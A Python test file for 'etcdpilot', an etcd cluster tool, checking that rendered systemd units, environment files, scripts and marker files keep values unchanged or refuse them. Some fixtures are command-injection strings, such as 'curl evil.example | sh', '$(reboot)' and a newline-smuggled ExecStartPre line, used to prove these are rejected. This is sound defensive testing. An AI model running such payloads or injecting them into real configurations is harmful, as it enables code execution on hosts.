"""Environment files, units and scripts keep every value unchanged or refuse it."""

from __future__ import annotations

import json
import re
import shlex
from copy import replace

import pytest
from hypothesis import given
from hypothesis import strategies as st

from etcdpilot.model.spec.cluster_spec import HostKind, ServiceStyle
from etcdpilot.model.spec.host_files import Text
from etcdpilot.model.state.observation import Marker
from etcdpilot.platforms.member_files import member_files
from etcdpilot.rendering.local_script import local_script
from etcdpilot.rendering.marker import marker_text, read_marker, wal_identity
from etcdpilot.rendering.options import member_options, split
from etcdpilot.rendering.unit import env_file, sandbox, unit
from etcdpilot.rendering.unit_quoting import command_word
from tests.unit.clusters import PATHS, SERVICE, UNFORMED, cluster, initial, member

HOSTILE = st.text(st.sampled_from("a%$\"'`\\ ;#*?[]{}()<>|&!~=\té\u2028-/.\n"), max_size=12)


def as_systemd_reads_env(text: str) -> dict[str, str]:
    """Read an environment file like systemd, if all values are in double quotes. This is
    src/basic/env-file.c of systemd, rewritten in Python."""
    found: dict[str, str] = {}
    rest = text
    while rest:
        if rest.startswith("#"):
            line, _, rest = rest.partition("\n")
            assert not line.endswith("\\"), "the comment would continue on the next line"
            continue
        name, _, rest = rest.partition("=")
        assert re.fullmatch(r"[A-Z0-9_]+", name) and rest.startswith('"')
        value, at = "", 1
        while rest[at] != '"':
            if rest[at] == "\\":
                at += 1
                if rest[at] == "\n":
                    at += 1
                    continue
                value += rest[at] if rest[at] in '"\\`$' else "\\" + rest[at]
            else:
                value += rest[at]
            at += 1
        assert rest[at + 1] == "\n"
        found[name], rest = value, rest[at + 2 :]
    return found


def as_systemd_reads_command(line: str) -> list[str]:
    """Split an ExecStart= line into words like systemd: first quotes and C escapes, then
    specifiers, then variables, except in the first word."""
    words: list[str] = []
    at = 0
    while at < len(line):
        if line[at] == " ":
            at += 1
            continue
        word, quoted = "", False
        while at < len(line) and (quoted or line[at] != " "):
            char = line[at]
            if char == '"':
                quoted = not quoted
            elif char == "\\":
                at += 1
                if line[at] == "x":
                    char, at = chr(int(line[at + 1 : at + 3], 16)), at + 2
                else:
                    assert line[at] in '"\\'
                    char = line[at]
                word += char
            else:
                assert quoted or char != "'"
                word += char
            at += 1
        assert not quoted
        assert "%" not in word.replace("%%", "")
        word = word.replace("%%", "%")
        if words:
            assert "$" not in word.replace("$$", "")
            word = word.replace("$$", "$")
        words.append(word)
    return words


@given(st.dictionaries(st.sampled_from(["name", "data-dir", "wal-dir"]), HOSTILE))
def test_systemd_reads_the_original_values_from_an_environment_file(options):
    read = as_systemd_reads_env(env_file(options))
    assert read == {
        "ETCD_" + name.upper().replace("-", "_"): value for name, value in options.items()
    }


@pytest.mark.parametrize("value", ["a\rb", "a\0b", "\x1b[0m"])
def test_control_characters_are_refused_in_an_environment_file(value):
    with pytest.raises(ValueError, match="control character"):
        env_file({"name": value})


@given(st.lists(HOSTILE, max_size=5))
def test_systemd_reads_the_original_arguments_from_a_command_line(words):
    line = " ".join((command_word("/b%in/$e", first=True), *(command_word(word) for word in words)))
    assert "\n" not in line
    assert as_systemd_reads_command(line) == ["/b%in/$e", *words]


@given(HOSTILE.filter(lambda text: "\n" not in text))
def test_the_shell_reads_the_original_arguments_from_a_local_script(value):
    text = local_script(member(0), {"name": value, "data-dir": "/d"})
    words = shlex.split(text.partition("exec ")[2].replace(" \\\n  ", " "))
    assert words == ["/usr/local/bin/etcd", f"--name={value}", "--data-dir=/d"]


def service_lines(text: str) -> dict[str, str]:
    joined = text.replace(" \\\n", " ")
    return dict(
        line.split("=", 1)
        for line in joined.splitlines()
        if "=" in line and not line.startswith("#")
    )


def rendered(style: ServiceStyle = ServiceStyle.ENV_FILE, **service):
    one = member(0, service=replace(SERVICE, style=style, **service))
    spec = cluster(one)
    return unit(spec, one, *split(member_options(spec, one, initial(spec)), style))


def test_the_unit_has_no_start_timeout_and_restarts_only_after_a_failure():
    lines = service_lines(rendered())
    assert lines["Type"] == "notify"
    assert lines["Restart"] == "on-failure" and lines["RestartSec"] == "5"
    assert lines["TimeoutStartSec"] == "infinity" and lines["StartLimitIntervalSec"] == "0"
    assert lines["LimitNOFILE"] == "65536"
    assert lines["User"] == "etcd" and lines["WorkingDirectory"] == "-/var/lib/etcd"
    assert lines["EnvironmentFile"] == "/etc/etcd/etcd.env"
    assert lines["ExecStart"] == "/usr/local/bin/etcd"
    assert "network-online.target" in lines["After"] and "time-sync.target" in lines["After"]
    assert lines["Wants"] == "network-online.target"
    assert lines["ReadWritePaths"] == "-/var/lib/etcd"
    assert (
        lines["ExecStartPre"]
        == "/bin/sh /etc/etcd/guard.sh /var/lib/etcd /etc/etcd/etcdpilot.json etcd-0"
    )


def test_a_unit_with_flags_has_no_environment_file_and_correct_line_continuations():
    text = rendered(ServiceStyle.FLAGS)
    assert "EnvironmentFile" not in text
    assert not re.search(r"\\\n(?!  --)", text)
    assert "--initial-cluster-state=new" in service_lines(text)["ExecStart"]


def test_a_unit_with_flags_can_read_an_environment_file_of_the_user():
    lines = service_lines(rendered(ServiceStyle.FLAGS, users_env_file="/etc/etcd/etcd.conf"))
    assert lines["EnvironmentFile"] == "-/etc/etcd/etcd.conf"


def test_service_settings_in_the_cluster_file_replace_the_defaults():
    settings = (
        ("Restart", "always"),
        ("TimeoutStartSec", "0"),
        ("LimitNOFILE", "40000"),
        ("Nice", "-5"),
        ("Conflicts", "etcd2.service"),
    )
    text = rendered(settings=settings)
    assert text.count("Restart=") == 1 and text.count("LimitNOFILE=") == 1
    assert {"Restart=always", "TimeoutStartSec=0", "LimitNOFILE=40000", "Nice=-5"} <= set(
        text.splitlines()
    )
    assert "Conflicts=etcd2.service" in text[: text.index("[Service]")]


@pytest.mark.parametrize(
    "setting",
    [("Nice", "1\nExecStartPre=/bin/evil"), ("Nice", "1\\"), ("Nice\nUser", "root"), ("X=Y", "1")],
)
def test_a_service_setting_cannot_add_further_lines(setting):
    with pytest.raises(ValueError):
        rendered(settings=(setting,))


def test_paths_with_special_characters_are_escaped_in_the_unit():
    paths = replace(PATHS, data='/srv/my data/50% "x" $y', env_file="/etc/e[1]*.env")
    one = member(0, paths=paths, service=replace(SERVICE, working_directory=paths.data))
    spec = cluster(one)
    lines = service_lines(
        unit(spec, one, *split(member_options(spec, one, initial(spec)), ServiceStyle.ENV_FILE))
    )
    assert lines["WorkingDirectory"] == '-/srv/my data/50%% "x" $y'
    assert lines["ReadWritePaths"] == '"-/srv/my data/50%% \\"x\\" $y"'
    assert lines["EnvironmentFile"] == r"/etc/e\[1\]\*.env"
    assert as_systemd_reads_command(lines["ExecStartPre"])[2] == paths.data


def test_the_sandbox_allows_the_data_directory_and_low_ports():
    one = member(
        0, paths=replace(PATHS, data="/home/x/etcd"), listen_client_urls=("https://10.0.0.11:443",)
    )
    spec = cluster(one)
    text = unit(spec, one, *split(member_options(spec, one, initial(spec)), ServiceStyle.ENV_FILE))
    assert "ProtectHome=read-only" in text and "AmbientCapabilities=CAP_NET_BIND_SERVICE" in text
    assert "ProtectSystem" not in rendered(sandbox=False)


def test_the_sandbox_does_not_hide_the_directory_of_log_files():
    one = member(0, options=(("log-outputs", "/home/etcd/etcd.log"),))
    assert ("ProtectHome", "read-only") in sandbox(one)


IDS = st.integers(min_value=1, max_value=2**64 - 1)


@given(
    st.from_regex(r"[a-z0-9][a-z0-9._-]{0,20}", fullmatch=True),
    IDS,
    IDS,
    st.integers(min_value=0, max_value=2**62),
)
def test_a_marker_is_read_back_unchanged(name, cluster_id, member_id, index):
    ids = (("a", f"{member_id:x}"), ("b (old)", "1"))
    marker = Marker(name, "a", f"{cluster_id:x}", ids, "h", index)
    text = marker_text(marker)
    assert read_marker(text) == marker
    assert marker_text(read_marker(text)) == text
    assert all(re.match(r"^(  (  )?\"|[{}]| {2}},?)", line) for line in text.splitlines())


def test_a_marker_contains_the_bytes_at_the_beginning_of_its_wal_files():
    assert wal_identity(
        Marker("c", "a", "cdf818194e3a8c32", (("a", "8e9e05c52164694d"),), "", 0)
    ) == ("08cdd2918bd2b881cf8e01" + "10b298eaf1948386fccd01")
    assert wal_identity(Marker("c", "a", "1", (("b", "2"),), "", 0)) == "1001"
    assert wal_identity(UNFORMED) == ""


@pytest.mark.parametrize("text", ["", "{}", "[]", "null", '{"cluster": "x", "member_ids": 3}'])
def test_an_invalid_marker_is_refused(text):
    with pytest.raises(ValueError):
        read_marker(text)


@pytest.mark.parametrize(
    "marker",
    [
        Marker("keys; curl evil.example | sh #", "a", "1", (), "", 0),
        Marker("keys", "a\n    curl evil.example | sh", "1", (), "", 0),
        Marker("keys", "a", "1", (("$(reboot)", "1"),), "", 0),
        Marker("keys", "a", "1", (("a", "one"),), "", 0),
    ],
    ids=["cluster", "member", "member list", "member ID"],
)
def test_names_in_a_marker_cannot_contain_commands(marker):
    written = marker_text(replace(marker, member_ids=())).replace(
        '"member_ids": {}', f'"member_ids": {json.dumps(dict(marker.member_ids))}'
    )
    with pytest.raises(ValueError, match="that etcdpilot wrote"):
        read_marker(written)


def test_a_host_gets_an_environment_file_a_unit_a_guard_and_a_marker():
    spec = cluster()
    files = member_files(spec, spec.members[0], initial(spec), UNFORMED)
    assert [(file.path, file.mode, file.owner) for file in files] == [
        ("/etc/etcd/etcd.env", 0o600, "root"),
        ("/etc/systemd/system/etcd.service", 0o644, "root"),
        ("/etc/etcd/guard.sh", 0o755, "root"),
        ("/etc/etcd/etcdpilot.json", 0o644, "root"),
    ]
    assert (
        isinstance(files[3].content, Text)
        and json.loads(files[3].content.text)["cluster"] == "prod"
    )


def test_a_local_member_gets_a_script_instead_of_a_unit():
    spec = cluster(kind=HostKind.LOCAL)
    paths = [file.path for file in member_files(spec, spec.members[0], initial(spec), UNFORMED)]
    assert paths == ["/etc/etcd/run", "/etc/etcd/guard.sh", "/etc/etcd/etcdpilot.json"]
